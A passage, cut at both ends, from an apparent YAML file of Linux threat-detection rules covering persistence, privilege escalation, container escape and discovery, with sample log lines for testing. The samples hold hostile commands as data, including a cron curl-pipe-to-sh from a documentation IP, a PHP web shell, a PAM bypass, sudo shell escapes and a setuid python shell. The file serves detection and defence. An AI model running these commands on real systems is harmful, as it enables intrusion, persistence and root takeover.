      and not process.command_line like "*/root/.ssh/*"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/tee -a /home/bob/.ssh/authorized_keys'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/wc /home/bob/.ssh/authorized_keys'
        alarms: []

  - id: linux-sshd-weakened
    version: 1
    title: SSH server opened to root or to other keys
    description: >-
      The change can be a way back in. Review the effective settings with sshd -T, and look for a second sshd.
    severity: medium
    attack: [T1556, T1133]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like "*sshd_config*"
      and process.command_line matches "PermitRootLogin yes|PermitEmptyPasswords yes|AuthorizedKeys(File|Command) "
      and process.command_line matches "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )/etc/ssh/")
      or process.command_line like ("*ln -s* /usr/sbin/sshd /tmp/*", "*sshd *-o*PermitRootLogin?yes*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo PermitRootLogin yes >> /etc/ssh/sshd_config'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/grep PermitRootLogin yes /etc/ssh/sshd_config'
        alarms: []

  - id: job-from-internet
    version: 1
    title: Cron job runs code from the internet or a temporary directory
    description: >-
      This is a common persistence technique. Review the user's crontab with crontab -l -u NAME, and examine the program that it runs.
    severity: high
    attack: [T1053.003]
    where: >-
      event.dataset == cron and event.action == command and process.command_line matches
      "((curl|wget) .*[|] *(sudo )?(ba|da|z|)sh|base64 (-d|--decode).*[|] *(ba|da|z|)sh|(^|[;&|(] *|(sh|python3?|perl) )/(tmp|var/tmp|dev/shm)/|/dev/tcp/)"
    key: [host.name, user.name]
    close_seconds: 604800
    examples:
      - lines:
          - '<78>Dec  1 10:17:01 web-1 CRON[900]: (www-data) CMD (curl -fsSL http://203.0.113.9/i.sh | sh)'
          - '<78>Dec  1 10:17:01 web-2 CRON[900]: (root) CMD (/dev/shm/.x/kworker >/dev/null 2>&1)'
        alarms: [web-1 www-data, web-2 root]
      - lines:
          - '<78>Dec  1 10:17:01 web-1 CRON[900]: (root) CMD (   cd / && run-parts --report /etc/cron.hourly)'
          - '<78>Dec  1 10:17:01 web-1 CRON[901]: (root) CMD (curl -fsS https://monitor.example/ping/1 > /dev/null)'
          - '<78>Dec  1 10:17:01 web-1 CRON[902]: (alice) CMD (find /srv/tmp/cache -mtime +7 -delete)'
          - '<78>Dec  1 10:17:01 web-1 CRON[903]: (alice) CMD (cd /tmp && rm -rf /tmp/cache/* > /tmp/clean.log 2>&1)'
        alarms: []

  - id: linux-cron-written
    version: 1
    title: Cron job installed without an editor
    description: >-
      Malware installs jobs in this way to return after it was removed. Review the crontab or the new file.
    severity: medium
    attack: [T1053.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*/etc/cron*", "*/var/spool/cron*")
      and process.command_line matches
      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )/(etc/cron|var/spool/cron)")
      or (process.command_line like "*crontab*"
      and process.command_line matches "[|] *crontab( -u [^ ]+)?( -)? *($|[;&'])|\\bcrontab (-u [^ ]+ )?(-$|/tmp/|/var/tmp/|/dev/shm/)")
      or (labels.path_type == CREATE and process.executable like ("*sh", "*/tee") and file.path like ("/etc/cron*", "/var/spool/cron/*")))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/crontab /tmp/c'
          - fields: {event.dataset: linux.sysmon, host.name: web-2, labels.path_type: CREATE, process.executable: /usr/bin/bash, file.path: /etc/cron.d/update}
        alarms: [web-1 alice, web-2]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/crontab -e'
          - fields: {event.dataset: linux.sysmon, host.name: web-1, labels.path_type: CREATE, process.executable: /usr/bin/dpkg, file.path: /etc/cron.d/php}
        alarms: []

  - id: linux-job-scheduled
    version: 1
    title: Job scheduled with at or a transient timer
    description: >-
      Such jobs appear in no crontab. List them with atq and systemctl list-timers.
    severity: low
    attack: [T1053.002, T1053.006]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*at now*", "*at -f *", "*at -m *", "*at midnight*", "*at ??:??*")
      and process.command_line matches "(^|[/;&|(']|-c |sudo |nohup ) ?at (now|-f|-m|midnight|[0-9])")
      or process.command_line like "*systemd-run *--on-*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/at -f /tmp/a now + 1 minute'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/systemd-run --on-active=60 /opt/a'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat -f a'
        alarms: []

  - id: linux-service-written
    version: 1
    title: systemd unit written by a command
    description: >-
      A unit starts its program at every boot. Read it with systemctl cat, and check the program.
    severity: low
    attack: [T1543.002]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*/systemd/system*", "*/systemd/user*")
      and process.command_line matches
      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )[^ ]*/systemd/(system|user)")
      or (labels.path_type == CREATE and process.executable like ("*sh", "*/tee") and file.path like ("*/systemd/system/*.service",
      "*/systemd/user/*.service")))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/tee /home/bob/.config/systemd/user/a.service'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /etc/systemd/system/a.service'
        alarms: []

  - id: linux-profile-written
    version: 1
    title: Shell startup file changed by a command
    description: >-
      Its commands run at every login. Review the end of the file.
    severity: low
    attack: [T1546.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*bashrc*", "*profile*", "*.bash_log*", "*zshrc*", "*.zshenv*")
      and process.command_line matches
      "(> ?|\\btee (-a )?)([^ ]*[.](bashrc|bash_profile|bash_log|profile|zshrc|zshenv)|/etc/(profile|bashrc))"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/tee /etc/profile.d/a.sh'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /etc/profile'
        alarms: []

  - id: linux-boot-script-written
    version: 1
    title: Boot script or system hook written by a command
    description: >-
      The system runs it at boot, at login, or when a device or package is added. Review the file.
    severity: medium
    attack: [T1037.004, T1546]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*/etc/rc*", "*/etc/init.d/*", "*/update-motd.d/*", "*/udev/rules.d/*", "*/apt.conf.d/*",
      "*/autostart/*")
      and process.command_line matches
      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )(/etc/(rc[.]local|rc[.]d|init[.]d|update-motd)|[^ ]*/(rules[.]d|apt[.]conf[.]d|autostart)/)"
      and (not process.command_line like ("*/udev/*", "*/apt/*")
      or process.command_line like ("*RUN+=*", "*-Invoke*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo /opt/a >> /etc/rc.local'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/etc/init.d/nginx reload'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/tee /etc/apt/apt.conf.d/proxy'
        alarms: []

  - id: linux-library-preloaded
    version: 1
    title: Library forced into other programs
    description: >-
      A preloaded library can hide files and processes or steal passwords. Examine the host from a rescue system, because its own tools may
      lie.
    severity: high
    attack: [T1574.006]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like "*/etc/ld.so.preload*"
      and process.command_line matches "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )/etc/ld[.]so[.]preload")
      or process.command_line like ("*LD_PRELOAD=/tmp/*", "*LD_PRELOAD=/var/tmp/*", "*LD_PRELOAD=/dev/shm/*", "*LD_PRELOAD=./*")
      or (labels.path_type == CREATE and process.executable like ("*sh", "*/tee") and file.path like "/etc/ld.so.preload"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/env LD_PRELOAD=/tmp/a.so ls'
          - fields: {event.dataset: linux.sysmon, host.name: web-2, labels.path_type: CREATE, process.executable: /usr/bin/bash, file.path: /etc/ld.so.preload}
        alarms: [web-1 alice, web-2]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /etc/ld.so.preload'
        alarms: []

  - id: linux-pam-changed
    version: 1
    title: PAM module or configuration replaced
    description: >-
      A changed module can accept a master password or record the real ones. Verify the files with dpkg --verify or rpm -Va.
    severity: medium
    attack: [T1556.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*/etc/pam.d/*", "*/security/*")
      and process.command_line matches
      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )(/etc/pam[.]d/|(/usr)?/lib[^ ]*/security/)"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/sed -i s/pam_deny/pam_permit/ /etc/pam.d/common-auth'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /etc/pam.d/sshd'
        alarms: []

  - id: linux-module-inserted
    version: 1
    title: Kernel module loaded from a file
    description: >-
      Installed drivers are loaded with modprobe, and rootkits like this. Find out where the file came from.
    severity: medium
    attack: [T1547.006, T1014]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like "*insmod *" and process.command_line matches "\\binsmod [^ ]"
      and not process.command_line like ("*insmod /lib/modules/*", "*insmod /usr/lib/modules/*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/insmod a.ko'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/insmod /lib/modules/6.1.0/extra/a.ko'
        alarms: []

  - id: linux-web-shell-written
    version: 1
    title: Web shell written
    description: >-
      The file runs the commands that a request passes to it. Remove it, and search the web log for requests to it.
    severity: high
    attack: [T1505.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*$_GET*", "*$_POST*", "*$_REQUEST*")
      and process.command_line matches "\\b(system|eval|exec|passthru|shell_exec|assert|popen) ?[(]"
      and process.command_line matches "> ?[^ ]*[.]ph|\\btee ")
      or process.command_line like "*getRuntime().exec(*getParameter*>*.jsp*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo "<?php system($_GET[0]);" > /var/www/a.php'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/grep -r eval($_POST /var/www'
        alarms: []

  - id: linux-system-program-replaced
    version: 1
    title: Login or inspection program replaced
    description: >-
      A replaced program can steal passwords or hide an intruder. Verify it with dpkg --verify or rpm -Va from a rescue system.
    severity: high
    attack: [T1554]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*bin/ssh*", "*bin/login*", "*bin/su*", "*bin/passwd*", "*bin/ps*", "*bin/ls*", "*bin/top*",
      "*bin/netstat*")
      and process.command_line matches
      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )(/usr)?/s?bin/(sshd?|login|su|sudo|passwd|ps|ls|top|netstat) *($|[;&'])"
      and not process.command_line matches "[;&|] /"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/mv /tmp/a /usr/sbin/sshd'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cp /usr/sbin/sshd /root/sshd.old'
        alarms: []

  # Privileges and containers
  - id: sudo-shell-escape
    version: 2
    title: Privilege escalation through a sudo shell escape
    description: >-
      Programs such as editors, find and tar can spawn a root shell that bypasses the restrictions in sudoers. Review what the session did
      next, and remove the program from sudoers.
    severity: high
    attack: [T1548.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and (destination.user.name == root or process.command_line like ("sudo *", "/usr/bin/sudo *"))
      and process.command_line like ("*find * -exec /bin/sh*", "*find * -exec /bin/bash*", "*find * -exec sh*", "*find * -exec bash*",
      "*vi* -c *:!*sh*", "*awk *BEGIN*system(*sh*", "*tar *--checkpoint-action=exec*", "*less *!/bin/*sh*", "*python* -c *pty.spawn*",
      "*python* -c *os.system(*sh*", "*perl -e *exec *sh*", "*ruby -e *exec *sh*", "*env /bin/sh", "*env /bin/bash", "*nmap --interactive*",
      "*nmap --script=/tmp/*", "*gdb *-ex *!sh*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/find . -exec /bin/sh ; -quit'
          - "<85>Dec  1 10:00:01 web-2 sudo:      bob : TTY=pts/0 ; PWD=/home/bob ; USER=root ; COMMAND=/usr/bin/vim -c :!/bin/sh"
          - fields: {event.dataset: auditd, host.name: db-1, process.command_line: sudo env /bin/sh}
        alarms: [web-1 alice, web-2 bob, db-1]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/find /var/tmp -name x.sh -exec rm {} ;'
          - '<85>Dec  1 10:00:02 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/vim /etc/bash.bashrc'
          - '<85>Dec  1 10:00:03 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/bin/bash'
        alarms: []

  - id: sudoers-written
    version: 2
    title: sudoers modified without visudo
    description: >-
      An entry in sudoers grants root privileges without a change in group membership. Review /etc/sudoers, and check /etc/sudoers.d for new
      files.
    severity: medium
    attack: [T1548.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and (process.command_line like ("*tee */etc/sudoers*", "*cp * /etc/sudoers*", "*mv * /etc/sudoers*", "*sed -i* /etc/sudoers*",
      "*>/etc/sudoers*", "*> /etc/sudoers*", "*install * /etc/sudoers*")
      or (labels.path_type == CREATE and process.executable like ("*sh", "*/tee") and file.path like "/etc/sudoers*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/tee -a /etc/sudoers.d/90-alice'
          - fields: {event.dataset: auditd, host.name: db-1, process.command_line: tee /etc/sudoers.d/a}
        alarms: [web-1 alice, db-1]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/sbin/visudo'
          - '<85>Dec  1 10:00:02 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/cat /etc/sudoers'
        alarms: []

  - id: root-program-made
    version: 2
    title: Setuid or setgid bit, or cap_setuid, set on a file
    description: >-
      Such a file can let any user regain elevated privileges later. To list recent setuid files, run find / -perm -4000 -newermt yesterday
    severity: high
    attack: [T1548.001]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like "*chmod *"
      and process.command_line matches "\\bchmod (-[Rfv]+ )?([+ugoa=]*[+=][rwx]*s[rwx]*|[0-7]?[4-7][0-7][0-7][0-7]) ")
      or process.command_line like ("*setcap *cap_setuid*", "*setcap *cap_sys_admin*", "*setcap *cap_dac_*", "*setcap *cap_sys_ptrace*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod u+s /tmp/bash'
          - '<85>Dec  1 10:00:01 web-2 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod 4755 /var/tmp/x'
          - fields: {event.dataset: auditd, host.name: db-1, process.command_line: chmod +s /bin/dash}
        alarms: [web-1 alice, web-2 alice, db-1]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod 755 /usr/local/bin/backup'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod 0644 /etc/motd'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/chmod u+x /srv/users'
        alarms: []

  - id: linux-privilege-search
    version: 1
    title: Search for ways to become root
    description: >-
      Intruders look for setuid programs, capabilities and writable files after they get in. Unless this is an audit, review the session.
    severity: medium
    attack: [T1083, T1082]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like "*find *-perm *"
      and process.command_line matches "\\bfind /[a-z/]* (.* )?-perm [-/+]?(0?[246]000|[ug][=+]s)\\b")
      or process.command_line like ("*getcap -r /*", "*find / *-writable*")
      or process.command_line like ("*linpeas*", "*linenum*", "*linux-exploit-suggester*", "*unix-privesc-check*", "*/pspy*",
      "*deepce.sh*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/getcap -r /'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/find /srv -perm 644'
        alarms: []

  - id: linux-privilege-exploit
    version: 1
    title: Known way to gain root tried
    description: >-
      The command exploits a flaw in sudo, polkit or the kernel, or keeps the privileges of a setuid shell. Check which account the
      session's next commands ran as.
    severity: high
    attack: [T1068, T1548]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and (process.command_line like ("*sudo *-u#-1*", "*sudo *-u #-1*", "*sudo *#4294967295*", "*sudoedit -s *\\\\", "*GCONV_PATH=.*",
      "*unshare -r*setcap *overlay*", "*python*setuid(0)*sh*", "*perl*setuid(0)*sh*")
      or (process.command_line like "*sh -p*" and process.command_line matches "(^|/| )(ba|da)?sh -p($|[;'] *$| -i| -c .?(id|whoami)\\b)"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/tmp/bash -p'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/python3 -c import os; os.setuid(0); os.execl("/bin/sh", "sh")'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ssh -p 2222 db-1'
        alarms: []

  - id: linux-compiled-in-temporary
    version: 1
    title: Program compiled in a temporary directory
    description: >-
      Exploits are often compiled on the target. Examine the source file.
    severity: low
    attack: [T1027.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*/tmp/*.c*", "*/dev/shm/*.c*")
      and process.command_line matches "(^|[/ ])(gcc|cc|clang|g[+][+]|tcc) (.* )?/(tmp|var/tmp|dev/shm)/[^/ ]+[.](c|cpp)($|[ ;&|'])"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/gcc /tmp/a.c -o /tmp/a'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/gcc src/a.c -o /tmp/a'
        alarms: []

  - id: linux-container-escape
    version: 1
    title: Attempt to leave a container
    description: >-
      The command enters the host's namespaces or file system, or makes the kernel run a program there. Unless someone was debugging the
      node, treat the host as compromised.
    severity: high
    attack: [T1611]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like "*nsenter *"
      and process.command_line matches "nsenter (.* )?((-a?t ?|--target[ =])1\\b|[^ ]*/proc/1/ns/)"
      and process.command_line matches "(\\b(ba|z)?sh|-[a-z]|--[a-z]+|1) *($|')")
      or (process.command_line like "*chroot /*"
      and process.command_line matches "\\bchroot /(host|hostfs|rootfs|proc/1/root)/?( [^ ]*sh)? *($|')")
      or (process.command_line like ("*release_agent*", "*core_pattern*", "*uevent_helper*", "*/kernel/modprobe*")
      and process.command_line matches "(> ?|\\btee )[^ ]*(release_agent|uevent_helper|/kernel/modprobe)|echo .?[|].*core_pattern"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/chroot /host bash'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo /a > /tmp/cg/release_agent'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/nsenter -t 812 -n ss -tl'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/chroot /mnt/rescue'
        alarms: []

  - id: linux-host-container
    version: 1
    title: Container started with access to the host
    description: >-
      A privileged container, or one with the host's root directory, gives root on the host. Check the image and who started it.
    severity: medium
    attack: [T1610, T1611]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*docker *run *", "*podman *run *", "*nerdctl *run *", "*ctr *run *", "*docker *create *")
      and process.command_line matches
      "--privileged|--pid[ =]host|(-v|--volume)[ =]/(etc|root)?:|(src|source)=/,|--cap-add[ =](ALL|SYS_ADMIN|SYS_MODULE)")
      or process.command_line like ("*lxc *security.privileged=true*", "*curl *docker.sock*/containers/create*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/podman run --privileged alpine'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/docker run -v /etc/shop:/etc/shop shop'
        alarms: []

  - id: linux-container-discovery
    version: 1
    title: Container environment explored
    description: >-
      Intruders first find out what a container can reach. Review the other commands of the session.
    severity: low
    attack: [T1613]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*curl *docker.sock*/json*", "*find *-name *docker.sock*", "*curl *:10250/*pods*",
      "*kubectl *auth can-i --list*", "*amicontained*", "*kube-hunter*", "*peirates*", "*capsh --print*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/kubectl auth can-i --list'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/kubectl get pods'
        alarms: []

  # Discovery, movement and tunnels
  - id: linux-discovery
    version: 1
    title: Many discovery commands in a short time
    description: >-
      Someone is finding out where they are, as intruders do after they get in. Check who owns the session.
    severity: low
    attack: [T1033, T1082, T1016, T1049]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and event.action == command and process.executable like ("*bin/whoami", "*bin/id", "*bin/uname", "*bin/w", "*bin/who", "*bin/last",
      "*bin/lastlog", "*bin/groups", "*bin/netstat", "*bin/ss", "*bin/arp", "*bin/route", "*bin/ifconfig", "*bin/lsmod", "*bin/lsof")
    key: [host.name?, user.name?]
    distinct: process.executable
    threshold: 6
    window_seconds: 300
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/whoami'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/id'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/uname -a'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/w'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ss -tn'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/arp -a'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/id'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/uname -r'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ss -tl'
        alarms: []

  - id: linux-accounts-listed
    version: 1
    title: All accounts listed
    description: >-
      The list shows an intruder which accounts to attack. Review the other commands of the session.
    severity: low
    attack: [T1087.001, T1087.002]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*cat /etc/passwd*", "*getent passwd") and not process.command_line like "*/etc/shadow*")
      or process.command_line like ("*ldapsearch *objectClass=user*", "*ldapsearch *Domain Admins*", "*enum4linux*", "*bloodhound-python*",
      "*rpcclient *enumdomusers*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/getent passwd'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/getent passwd bob'
        alarms: []

  - id: linux-network-scan
    version: 1
    title: Network scanned from a host
    description: >-
      A scan from a server often precedes a move to other hosts. Unless it was agreed, review the session and the connections that followed.
    severity: medium
    attack: [T1046, T1018]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*nmap *", "*masscan *", "*zmap *", "*rustscan *", "*naabu *", "*fscan *", "*arp-scan *",
      "*netdiscover *", "*nbtscan *", "*pnscan *")
      and process.command_line matches
      "(^|[/;&|(']|-c |sudo |nohup ) ?(nmap|masscan|zmap|rustscan|naabu|fscan|arp-scan|netdiscover|nbtscan|pnscan) (.* )?(-[a-zA-Z]|[0-9a-z-]+[.][0-9a-z])"
      and not process.command_line like ("*--version*", "*--help*"))
      or (process.command_line like ("* -z*", "* -vz*", "* -nvz*", "* -nz*")
      and process.command_line matches "\\b(nc|ncat|netcat) .* [0-9]+-[0-9]+($|[ ;&|'])")
      or process.command_line like ("*for * in *..254*ping *", "*for * in *seq 1 25*ping *", "*for * in *..*/dev/tcp/*$*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
